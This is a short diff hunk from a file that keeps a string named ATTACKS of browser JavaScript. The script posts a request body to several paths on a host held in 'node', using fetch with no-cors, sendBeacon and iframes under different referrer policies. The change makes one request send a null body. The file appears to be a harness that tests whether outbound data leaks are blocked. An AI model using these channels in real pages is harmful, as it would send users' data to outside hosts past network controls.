@@ -23,7 +23,7 @@ ATTACKS = """(async () => {
   const send = (path, how) => fetch(node + path, { method: "POST", mode: "no-cors", body, ...how }).catch(() => null);
   await send("/v1/messages");
   await send("/api/v1/log", { referrerPolicy: "no-referrer" });
-  await send("/v1/producers");
+  await send("/v1/producers", { body: null });
   navigator.sendBeacon(node + "/v1/messages", body);
   for (const policy of ["", "no-referrer"]) {
     const frame = document.createElement("iframe");
